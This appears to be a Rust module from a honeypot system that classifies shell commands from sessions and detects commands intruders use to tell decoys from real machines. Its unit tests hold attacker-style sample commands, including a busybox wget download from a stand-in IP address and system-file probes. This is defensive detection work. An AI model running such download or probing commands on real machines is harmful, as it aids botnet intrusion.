//! The classes of commands, which are the alphabet of the models, and the variants of content that they favour.

use netguard_learn::sequence::Token;
use std::{collections::BTreeMap, sync::LazyLock};

pub(crate) const ALPHABET: Token = 96;
/// The commands of a session that models see.
pub(crate) const MAX_COMMANDS: usize = 64;

/// The content for one kind of interest. Its files are in `data/files.txt`.
pub(crate) struct Variant {
    pub(crate) name: &'static str,
    /// The user in `.env`.
    pub(crate) account: &'static str,
    pub(crate) title: &'static str,
    pub(crate) notice: &'static str,
}

/// The eight variants. The first is the static content.
pub(crate) static VARIANTS: LazyLock<Vec<Variant>> = LazyLock::new(|| {
    let variant = |row: &'static str| {
        let [name, account, title, notice] = row.split(" | ").collect::<Vec<_>>().try_into().ok()?;
        Some(Variant { name, account, title, notice })
    };
    include_str!("../data/variants.txt").lines().filter_map(variant).collect()
});

/// For each class: the interest that it shows, and its words.
static CLASSES: LazyLock<Vec<(&str, &str)>> = LazyLock::new(|| {
    include_str!("../data/classes.txt").lines().filter_map(|row| row.split_once(" = ")).collect()
});

static WORDS: LazyLock<BTreeMap<&str, Token>> = LazyLock::new(|| {
    let rows = CLASSES.iter().zip(0..);
    rows.flat_map(|((_, words), class)| words.split(' ').map(move |word| (word, class))).collect()
});

/// Returns a class for each pipeline of a line: the first class that has one of its words, or else the last class.
pub(crate) fn classify(line: &str) -> impl Iterator<Item = Token> {
    let pipelines =
        line.split([';', '\n']).flat_map(|list| list.split("&&")).flat_map(|list| list.split("||"));
    pipelines.filter(|pipeline| !pipeline.trim().is_empty()).take(MAX_COMMANDS).map(|pipeline| {
        let lower = pipeline.to_ascii_lowercase();
        let words = lower.split(|letter: char| !letter.is_ascii_alphanumeric() && letter != '_');
        words.filter_map(|word| WORDS.get(word).copied()).min().unwrap_or(ALPHABET - 1)
    })
}

/// Returns the name of the variant that a class favours, `test` or `none`.
pub(crate) fn interest(class: Token) -> &'static str {
    CLASSES.get(usize::from(class)).map_or("none", |(interest, _)| interest)
}

/// Returns whether clients use such a command to distinguish decoys from real machines.
pub fn tests_for_decoy(command: &str) -> bool {
    let reads_program =
        |start| ["echo", "ls", "busybox"].iter().any(|name| command.contains(&format!("{start}/bin/{name}")));
    classify(command).any(|class| interest(class) == "test") || ["cat ", "if="].into_iter().any(reads_program)
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn each_word_has_one_class_and_each_class_a_known_interest() {
        assert_eq!((CLASSES.len() + 1, VARIANTS.len()), (ALPHABET.into(), 8));
        assert_eq!(WORDS.len(), CLASSES.iter().flat_map(|(_, words)| words.split(' ')).count());
        let known: Vec<_> = VARIANTS.iter().map(|variant| variant.name).chain(["test", "none"]).collect();
        assert!((0..ALPHABET).all(|class| known.contains(&interest(class))));
    }

    #[test]
    fn tests_for_decoys_differ_from_ordinary_commands() {
        for test in ["/bin/busybox ECCHI", "cd /; cat /proc/mounts", "dd if=/bin/echo", "ls /home/phil"] {
            assert!(tests_for_decoy(test), "{test}");
        }
        assert!(!["", "ls -la", "/bin/busybox wget http://192.0.2.1/a"].into_iter().any(tests_for_decoy));
    }
}
